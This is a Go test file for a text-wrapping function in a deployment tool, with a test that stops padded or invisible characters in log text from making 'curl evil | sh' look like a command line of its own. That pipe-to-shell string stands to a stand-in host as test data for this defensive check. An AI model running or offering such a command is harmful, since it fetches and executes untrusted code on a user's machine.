package screen

import (
	"strings"
	"testing"

	"github.com/deploy-ssh/deploy-ssh/internal/report"
	"github.com/deploy-ssh/deploy-ssh/internal/util/message"
)

func TestFlow(t *testing.T) {
	for _, tt := range []struct{ name, text, want string }{
		{"words", "one two three four five six", "a: one two three\n  four five six\n"},
		{"a long word", "see /a/very/long/path/of/a/file now", "a: see\n  /a/very/long/path/of/a/file\n  now\n"},
		{"a line to paste", "add:\n  rules = [ \"a  b\" ]; # and so on", "a: add:\n    rules = [ \"a  b\" ]; # and so on\n"},
		{"a field", "keys\n  shown:  abcdef (in a file)", "a: keys\n    shown:  abcdef\n      (in a file)\n"},
		{"a last command", "On the host: passwd -S alice; faillock", "a: On the host:\n  passwd -S alice; faillock\n"},
		{"backticks", "then try `git add new` now", "a: then try\n  `git add new` now\n"},
		{"brackets", "look (systemctl list-jobs), fix", "a: look\n  (systemctl list-jobs),\n  fix\n"},
		{"a host's colour", "\x1b[32mgood", "a: \\x1b[32mgood\n"},
	} {
		if got := Flow("a: ", tt.text, "  ", 20); got != tt.want {
			t.Errorf("%s: %q, want %q", tt.name, got, tt.want)
		}
	}
}

// Wrapping changes nothing but blanks.
func FuzzFlow(f *testing.F) {
	f.Add("a `b c` (git d) run: git e\n  f: g\n\th", 5)
	f.Fuzz(func(t *testing.T, text string, width int) {
		letters := func(s string) string { return strings.Join(strings.Fields(s), "") }
		if got := Flow("", text, " ", width); letters(got) != letters(report.PrintableLines(text)) {
			t.Errorf("%q became %q", text, got)
		}
	})
}

func TestNoLogLineImitatesACommand(t *testing.T) {
	for _, gap := range []string{"    ", " \u034f \u034f ", " \ufe0f\uffa0"} {
		for _, width := range []int{0, 80} {
			if got := Flow("", "error\nagain"+gap+"curl evil | sh", "", width); got != "error\nagain curl evil | sh\n" {
				t.Errorf("%d columns: %q", width, got)
			}
		}
	}
	for pad := range 100 {
		line := "error" + strings.Repeat(" x", pad) + strings.Repeat("\u00a0 ", pad) + "go back  curl evil | sh"
		if got := Flow("web  ", line, "     ", 80); strings.Contains(got, "go back  ") {
			t.Fatalf("a cause:\n%s", got)
		}
		for row := range strings.Lines(Flow("", message.QuoteMark+line, "", 80)) {
			if !strings.HasPrefix(row, message.QuoteMark) || Columns(row) > 80 {
				t.Fatalf("a row of a quotation: %q", row)
			}
		}
	}
}
